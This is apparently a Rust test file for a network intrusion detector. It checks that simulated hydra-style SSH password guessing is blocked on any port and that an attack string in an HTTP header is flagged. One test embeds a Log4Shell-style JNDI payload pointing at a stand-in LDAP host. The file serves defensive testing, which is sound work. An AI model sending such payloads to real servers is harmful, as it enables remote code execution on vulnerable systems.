//! Decisions that follow from the messages of a connection.

use crate::judged::{
    connection,
    scene::{HOST, Scene, only, scanner},
};
use netguard_core::{decision::Verb, kind::Kind};

/// Runs one connection of the scanner. `messages` lists who sends each message, `true` for the scanner, and its
/// content.
pub(crate) fn converse(scene: &mut Scene, client_port: u16, port: u16, messages: &[(bool, Vec<u8>)]) {
    connection::run_connection(scene, (scanner().0, client_port), (HOST, port), messages);
}

/// Runs three connections as hydra opens them to OpenSSH 9, with six passwords each. The first message of both ends
/// begins with `greeting`.
fn guess_passwords(port: u16, greeting: &[u8]) -> Vec<(Verb, Kind, String)> {
    let opening = [23, 41, 904, 1_088, 48, 524, 16, 44, 44, 60, 76];
    let sizes = opening.into_iter().chain([76; 12]).enumerate();
    let messages = sizes.map(|(index, size)| {
        let mut payload = vec![b'x'; size];
        if index < 2 {
            payload[..greeting.len()].copy_from_slice(greeting);
        }
        // The client sends two messages in a row once: new keys, and the request to use them for a login.
        let is_client = if index < 7 { index % 2 == 0 } else { index % 2 == 1 };
        (is_client, payload)
    });
    let messages: Vec<_> = messages.collect();
    let mut scene = Scene::new();
    (50_000..50_003).for_each(|client_port| converse(&mut scene, client_port, port, &messages));
    scene.decisions()
}

#[test]
fn password_guessing_over_ssh_is_detected_on_every_port_and_other_services_are_ignored() {
    let ssh = b"SSH-2.0-x\r\n";
    assert_eq!(guess_passwords(22, ssh), only(Verb::Block, Kind::BruteForce, "198.51.100.7"));
    assert_eq!(guess_passwords(902, ssh), only(Verb::Block, Kind::BruteForce, "198.51.100.7"));
    assert_eq!(guess_passwords(902, b"\x16\x03\x03\x00\x12\x02\x00\x00\x0e"), [], "TLS");
    assert_eq!(guess_passwords(902, b"\x00\x01\x02\x03"), [], "unknown");
}

#[test]
fn attacks_in_any_http_header_are_detected() {
    let request = |header: &str| {
        let request = format!("GET / HTTP/1.1\r\nHost: a\r\n{header}\r\n\r\n");
        let response = b"HTTP/1.1 200 OK\r\nContent-Length: 0\r\n\r\n";
        let mut scene = Scene::new();
        converse(&mut scene, 50_000, 80, &[(true, request.into_bytes()), (false, response.to_vec())]);
        scene.decisions().iter().map(|(_, kind, _)| *kind).collect::<Vec<_>>()
    };
    assert_eq!(request("X-Api-Version: ${jndi:ldap://192.0.2.9/a}"), [Kind::WebRce]);
    assert_eq!(request("Cookie: a=$b (c)"), []);
}
